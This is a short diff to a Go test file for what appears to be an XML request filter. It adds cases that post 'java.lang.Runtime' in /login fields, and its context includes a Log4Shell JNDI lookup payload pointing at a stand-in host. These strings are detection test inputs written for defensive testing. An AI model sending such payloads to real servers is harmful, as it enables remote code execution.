@@ -46,6 +46,8 @@ func TestAPasswordInAnAttributeIsOnlyCheckedForLog4j(t *testing.T) {
 		judge(t, postXML(document, "${jndi:ldap://x.example/a}"), true)
 	}
 	judge(t, postXML(`<a password="§" id="§"/>`, "java.lang.Runtime"), true)
+	judge(t, post("/login", typeXML, `<user value="java.lang.Runtime"/>`), true)
+	judge(t, post("/login", typeXML, `<password value="java.lang.Runtime"/>`), false)
 }
 
 func TestOrdinaryXMLAttributesPass(t *testing.T) {
